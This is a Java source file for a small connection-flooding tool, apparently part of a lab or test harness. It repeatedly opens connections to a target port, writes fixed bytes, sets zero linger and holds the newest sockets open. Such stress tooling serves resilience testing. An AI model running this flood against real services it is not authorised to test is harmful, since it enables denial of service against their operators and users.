package org.highwater.lab.attack;

import java.io.IOException;
import java.io.UncheckedIOException;
import java.net.InetSocketAddress;
import java.net.StandardSocketOptions;
import java.nio.ByteBuffer;
import java.nio.channels.SocketChannel;
import java.util.ArrayDeque;
import java.util.Deque;
import java.util.concurrent.atomic.AtomicInteger;

/**
 * Opens connections to a port as fast as one thread can, sends the same bytes on each, and reads
 * nothing. It keeps the newest ones open, and goes on until it is closed.
 */
public final class Flood implements AutoCloseable {
  private final InetSocketAddress port;
  private final byte[] bytes;
  private final int kept;
  private final Deque<SocketChannel> open = new ArrayDeque<>();
  private final AtomicInteger attempts = new AtomicInteger();
  private final Thread thread = new Thread(this::run, "flood");
  private volatile boolean closed;

  public Flood(InetSocketAddress port, byte[] bytes, int kept) {
    this.port = port;
    this.bytes = bytes;
    this.kept = kept;
    thread.start();
  }

  public int attempts() {
    return attempts.get();
  }

  private void run() {
    while (!closed) {
      try {
        SocketChannel socket = SocketChannel.open();
        open.add(socket);
        // A reset leaves no port waiting, of which this machine has only so many.
        socket.setOption(StandardSocketOptions.SO_LINGER, 0);
        socket.setOption(StandardSocketOptions.SO_RCVBUF, 4_096);
        socket.setOption(StandardSocketOptions.SO_SNDBUF, 2 * bytes.length + 1);
        socket.socket().connect(port, 2_000);
        socket.configureBlocking(false);
        socket.write(ByteBuffer.wrap(bytes));
      } catch (IOException refusedOrReset) {
        // That is what a port may do to a flood.
      }
      attempts.incrementAndGet();
      closeAllBut(kept);
    }
    closeAllBut(0);
  }

  private void closeAllBut(int count) {
    try {
      while (open.size() > count) {
        open.poll().close();
      }
    } catch (IOException e) {
      throw new UncheckedIOException(e);
    }
  }

  @Override
  public void close() {
    closed = true;
    try {
      thread.join();
    } catch (InterruptedException e) {
      Thread.currentThread().interrupt();
    }
  }
}
